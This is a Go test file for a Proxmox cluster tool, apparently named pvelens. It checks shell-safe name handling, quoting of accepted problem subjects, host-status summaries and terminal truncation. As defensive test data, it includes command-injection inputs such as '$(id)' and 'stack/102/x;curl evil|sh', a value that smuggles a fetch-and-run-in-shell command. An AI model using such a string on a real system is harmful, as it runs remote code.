package main

import (
	"strings"
	"testing"

	"pvelens/tools/judge"
	"pvelens/tools/show"
)

func TestStrangeNamesAreNotCompleted(t *testing.T) {
	for name, want := range map[string]bool{
		"immich": false, "102": false, "web-proxy.home.arpa": false, "VM 205": false, "my_guest": false, "": false,
		"$(id)": true, "`id`": true, "a;b": true, "a&b": true, "a|b": true, "a>b": true, "a'b": true, `a"b`: true, `a\b`: true,
		"a\tb": true, "a\nb": true, "*": true, "~": true, "{a}": true, "[a]": true, "größe": true, "!x": true, "#x": true, "a@b": true,
	} {
		if strange(name) != want {
			t.Errorf("%q: %v, want %v", name, !want, want)
		}
	}
}

func TestOnlyServedResultsAreShortened(t *testing.T) {
	for name, tt := range map[string]struct {
		app  *app
		want bool
	}{"a terminal": {&app{}, true}, "--json": {&app{json: true}, true}, "an MCP client": {&app{serving: true}, false}} {
		env, err := tt.app.env()
		if err != nil || env.Uncut != tt.want {
			t.Errorf("%s: uncut %v, want %v (%v)", name, env.Uncut, tt.want, err)
		}
	}
}

// A Compose project gives itself its name, and what stands below a problem is for
// pasting behind pvelens accept.
func TestWhatIsAcceptedCanBePasted(t *testing.T) {
	for subject, want := range map[string]string{
		"stack/102/media": "DOCKER_RESTARTING:stack/102/media\n", "stack/102/x;curl evil|sh": "DOCKER_RESTARTING:'stack/102/x;curl evil|sh'\n",
	} {
		s := page{why: true}
		s.need(judge.Need{Code: "DOCKER_RESTARTING", Subject: subject})
		if !strings.HasSuffix(s.String(), want) {
			t.Errorf("%s: %q", subject, s.String())
		}
	}
}

// A host is named once, with the worst that is known of it.
func TestSilentHosts(t *testing.T) {
	got := silent([]show.Problem{
		{Node: "pve1", Code: show.Timeout, Message: "disks: too slow"}, {Node: "pve4", Code: show.HostUnreachable, Message: "refused"}, {Node: "pve5", Code: show.HostUnreachable, Message: "refused"},
		{Node: "pve3", Code: show.HostUnreachable, Message: "refused"}, {Node: "pve3", Cause: show.CauseNodeOffline}, {Message: "of no host"},
		{Node: "pve1", Code: show.Unsupported, Subject: "guest/210"}, {Node: "pve2", Code: show.Unsupported, Subject: "guest/230"},
	})
	if want := ": pve3 is offline; pve4, pve5 are unreachable; pve1 was only partly read; pve2 has a guest that was not fully read"; got != want {
		t.Errorf("got %q, want %q", got, want)
	}
}

// The first lines say most: a low screen keeps them, and says how many it lacks.
func TestLowScreen(t *testing.T) {
	for height, want := range map[int]string{0: "a\nb\nc\nd\n", 4: "a\nb\nc\nd\n", 3: "a\nb\nand 2 more lines; enlarge the terminal to see them\n"} {
		if got := firstLines("a\nb\nc\nd\n", 80, height); got != want {
			t.Errorf("%d: got %q, want %q", height, got, want)
		}
	}
	text := "a\n\x1b[36m1234567890\x1b[0m\nb\nc\n" // which takes 4 rows of 10 columns, and 5 of 5
	if got := firstLines(text, 10, 4); got != text {
		t.Errorf("cut although it fits: %q", got)
	}
	if got, want := firstLines(text, 5, 4), "a\n\x1b[36m1234567890\x1b[0m\nand 2 more lines; enlarge the terminal to see them\n"; got != want {
		t.Errorf("on a narrow screen: got %q, want %q", got, want)
	}
}

func TestANodeThatAnswersIsNotCalledUnreachable(t *testing.T) {
	for _, p := range []show.Problem{{Cause: show.CauseNoQuorum}, {Cause: show.CauseStaleStatus}, {Cause: show.CauseAgentSilent}, {Subject: "guest/101"}} {
		p.Node, p.Code = "pve1", show.HostUnreachable
		if got := silent([]show.Problem{p}); got == "" || strings.Contains(got, "unreachable") {
			t.Errorf("%+v: %q", p, got)
		}
	}
}
